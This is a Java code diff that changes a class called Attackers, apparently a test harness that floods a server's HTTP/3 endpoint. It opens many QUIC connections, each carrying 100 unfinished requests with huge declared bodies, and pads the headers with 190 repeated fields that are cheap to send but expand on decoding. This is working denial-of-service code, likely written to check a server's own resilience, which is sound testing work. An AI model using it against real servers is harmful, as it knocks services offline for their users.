@@ -10,10 +10,11 @@ import io.netty.channel.Channel;
 import io.netty.channel.ChannelHandler;
 import io.netty.channel.ChannelHandlerContext;
 import io.netty.channel.ChannelInboundHandlerAdapter;
-import io.netty.channel.ChannelInitializer;
 import io.netty.channel.ChannelOption;
 import io.netty.channel.FixedRecvByteBufAllocator;
 import io.netty.channel.MultiThreadIoEventLoopGroup;
+import io.netty.channel.group.ChannelGroup;
+import io.netty.channel.group.DefaultChannelGroup;
 import io.netty.channel.nio.NioIoHandler;
 import io.netty.channel.socket.nio.NioDatagramChannel;
 import io.netty.channel.socket.nio.NioSocketChannel;
@@ -26,7 +27,6 @@ import io.netty.handler.codec.http3.Http3Headers;
 import io.netty.handler.codec.quic.QuicChannel;
 import io.netty.handler.codec.quic.QuicSslContext;
 import io.netty.handler.codec.quic.QuicSslContextBuilder;
-import io.netty.handler.codec.quic.QuicStreamChannel;
 import io.netty.handler.ssl.SslContext;
 import io.netty.handler.ssl.SslContextBuilder;
 import io.netty.handler.ssl.SslHandler;
@@ -36,6 +36,8 @@ import io.netty.util.concurrent.Future;
 import java.net.InetAddress;
 import java.net.InetSocketAddress;
 import java.nio.ByteBuffer;
+import java.util.ArrayList;
+import java.util.List;
 import javax.net.ssl.SSLException;
 
 /**
@@ -45,6 +47,9 @@ import javax.net.ssl.SSLException;
 final class Attackers implements AutoCloseable {
     private static final int STREAMS = 100;
     private static final int DEADLINE_SECONDS = 30;
+
+    /** The node keeps a QUIC connection this long if the packet that closes it is lost. */
+    private static final int QUIC_IDLE_SECONDS = 10;
 
     private final MultiThreadIoEventLoopGroup group =
             new MultiThreadIoEventLoopGroup(1, NioIoHandler.newFactory());
@@ -56,6 +61,8 @@ final class Attackers implements AutoCloseable {
                     .build();
     private final InetSocketAddress server;
     private final int addresses;
+    private final List<Runnable> http3Requests = new ArrayList<>();
+    private final ChannelGroup http3Connections = new DefaultChannelGroup(group.next());
     private int opened;
 
     Attackers(InetSocketAddress server, int addresses) throws SSLException {
@@ -116,13 +123,12 @@ final class Attackers implements AutoCloseable {
                                         && channel.pipeline().remove(handler) != null);
     }
 
-    /** Opens an HTTP/3 connection and as many requests as it may have, none of which ends. */
-    void sendOverHttp3(String method, String path, String cookie, ByteBuf body)
-            throws InterruptedException {
+    /** Opens an HTTP/3 connection for as many large requests as it may have, none of which ends. */
+    void sendOverHttp3(String method, String path, ByteBuf body) throws InterruptedException {
         ChannelHandler codec =
                 Http3.newQuicClientCodecBuilder()
                         .sslContext(quic)
-                        .maxIdleTimeout(DEADLINE_SECONDS, SECONDS)
+                        .maxIdleTimeout(QUIC_IDLE_SECONDS, SECONDS)
                         .initialMaxData(16 << 10)
                         .initialMaxStreamDataBidirectionalLocal(64)
                         .build();
@@ -145,35 +151,55 @@ final class Attackers implements AutoCloseable {
         }
         QuicChannel connection = connecting.getNow();
         connection.pipeline().addLast(new Discard());
+        http3Connections.add(connection);
 
-        for (int i = 0; i < STREAMS && connection.isActive(); i++) {
-            Future<QuicStreamChannel> opening =
-                    Http3.newRequestStream(
-                            connection,
-                            new ChannelInitializer<QuicStreamChannel>() {
-                                @Override
-                                protected void initChannel(QuicStreamChannel stream) {
-                                    stream.config().setAutoRead(false);
-                                    stream.pipeline().addLast(new Discard());
-                                }
-                            });
-            if (opening.await(DEADLINE_SECONDS, SECONDS) && opening.isSuccess()) {
-                Http3Headers head =
-                        new DefaultHttp3Headers()
-                                .method(method)
-                                .scheme("https")
-                                .authority("localhost")
-                                .path(path);
-                head.add("cookie", cookie)
-                        .add("content-length", method.equals("GET") ? "0" : "100000000");
-                opening.getNow()
-                        .writeAndFlush(new DefaultHttp3HeadersFrame(head))
-                        .await(1, SECONDS);
-                if (body.isReadable()) {
-                    var _ =
-                            opening.getNow()
-                                    .writeAndFlush(new DefaultHttp3DataFrame(body.duplicate()));
-                }
+        Http3Headers head =
+                new DefaultHttp3Headers()
+                        .method(method)
+                        .scheme("https")
+                        .authority("localhost")
+                        .path(path);
+        head.add("content-length", body.isReadable() ? "100000000" : "0");
+        for (int field = 0; field < 190; field++) {
+            // One byte in QPACK's static table.
+            head.add(
+                    "content-security-policy",
+                    "script-src 'none'; object-src 'none'; base-uri 'none'");
+        }
+        Runnable requests =
+                () -> {
+                    for (int i = 0; i < STREAMS; i++) {
+                        var _ = Http3.newRequestStream(connection, new Request(head, body));
+                    }
+                };
+        http3Requests.add(requests);
+    }
+
+    /**
+     * Sends the requests of all HTTP/3 connections. Earlier, their packets would crowd out
+     * handshakes.
+     */
+    void startHttp3Requests() {
+        http3Requests.forEach(group::execute);
+    }
+
+    /** Sends a request on a new stream. */
+    private static final class Request extends ChannelInboundHandlerAdapter {
+        private final Http3Headers head;
+        private final ByteBuf body;
+
+        Request(Http3Headers head, ByteBuf body) {
+            this.head = head;
+            this.body = body;
+        }
+
+        @Override
+        public void channelActive(ChannelHandlerContext ctx) {
+            ctx.channel().config().setAutoRead(false);
+            ctx.pipeline().addLast(new Discard());
+            var _ = ctx.writeAndFlush(new DefaultHttp3HeadersFrame(head));
+            if (body.isReadable()) {
+                var _ = ctx.writeAndFlush(new DefaultHttp3DataFrame(body.duplicate()));
             }
         }
     }
@@ -199,6 +225,10 @@ final class Attackers implements AutoCloseable {
     /** Closes all connections. */
     @Override
     public void close() {
-        group.shutdownGracefully(0, DEADLINE_SECONDS, SECONDS).awaitUninterruptibly();
+
+        for (Channel connection : http3Connections) {
+            connection.close().awaitUninterruptibly();
+        }
+        group.shutdownGracefully(0, 1, SECONDS).awaitUninterruptibly();
     }
 }
